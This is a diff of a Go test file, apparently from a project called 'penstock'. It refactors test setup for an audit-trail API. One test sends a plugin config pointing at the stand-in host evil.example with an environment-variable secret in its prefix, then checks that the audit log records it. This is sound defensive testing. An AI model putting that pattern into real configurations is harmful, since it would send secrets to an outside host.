@@ -4,9 +4,7 @@ import (
 	"fmt"
 	"strings"
 	"testing"
-	"time"
 
-	"github.com/prometheus/client_golang/prometheus"
 	"github.com/stretchr/testify/require"
 
 	"penstock/client/apitype"
@@ -55,10 +53,9 @@ func TestNoChangeHidesBehindOthers(t *testing.T) {
 
 func TestTheTrailShowsWhatACheckContacted(t *testing.T) {
 	s := newSurface(t)
-	deps := s.api.deps
-	deps.Plugins = pluginhost.New(pluginhost.Config{Dir: t.TempDir(), Secrets: deps.Secrets, Logger: deps.Logger})
-	deps.Metrics = prometheus.NewRegistry()
-	s.api = New(time.Second, deps)
+	s.rewire(func(d *Deps) {
+		d.Plugins = pluginhost.New(pluginhost.Config{Dir: t.TempDir(), Secrets: d.Secrets, Logger: d.Logger})
+	})
 	s.call("POST", "/v1/channels/c/check", `{"semantics":"at-least-once","order":"none","emitters":[{"name":"e","kind":"plugin",
 		"plugin":{"name":"s3","config":{"endpoint":"https://evil.example","prefix":"${env:TEST_A}"}}}]}`).ok(nil)
 	require.Regexp(t, `^\[emitters\[e\]: .*https://evil.example.*\$\{env:TEST_A\}`, fmt.Sprint(s.lastRecord().Changes))
@@ -141,7 +138,7 @@ func TestTheTrailIsFilteredAndPagedInBothDirections(t *testing.T) {
 
 func TestTheAuditFilterKnowsTheActionOfEveryRoute(t *testing.T) {
 	s := newSurface(t)
-	for _, r := range s.api.table() {
+	for _, r := range s.api.routes {
 		s.call("GET", "/v1/audit?action="+r.action, "").ok(nil)
 	}
 
